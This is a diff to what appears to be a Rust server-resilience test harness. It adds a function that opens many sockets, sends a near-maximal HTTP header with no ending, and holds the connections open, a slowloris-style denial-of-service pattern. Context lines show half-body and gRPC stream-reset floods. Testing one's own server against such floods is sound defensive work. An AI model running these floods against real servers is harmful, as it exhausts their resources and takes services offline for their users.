@@ -21,6 +21,18 @@ pub(super) async fn send_half_bodies(attacker: &Attacker) -> Result<(), Refusal>
     attacker.repeat(Pace { at_once: 100, per_second: 100 }, send_half_body).await
 }
 
+/// Sends nearly the longest headers that are allowed, and never their end.
+pub(super) async fn send_endless_headers(attacker: &Attacker) -> Result<(), Refusal> {
+    let headers = format!("GET / HTTP/1.1\r\nx-padding: {}", "a".repeat(60_000));
+    let send_headers = async |_| {
+        let mut socket = attacker.client.open_socket().await?;
+        socket.write_all(headers.as_bytes()).await?;
+        attacker.hold_open(socket);
+        Ok(())
+    };
+    attacker.repeat(Pace { at_once: 100, per_second: 300 }, send_headers).await
+}
+
 /// Opens gRPC streams of the live protocol, and resets each as soon as the server has taken it.
 pub(super) async fn open_and_reset_streams(attacker: &Attacker) -> Result<(), Refusal> {
     let client = &attacker.client;
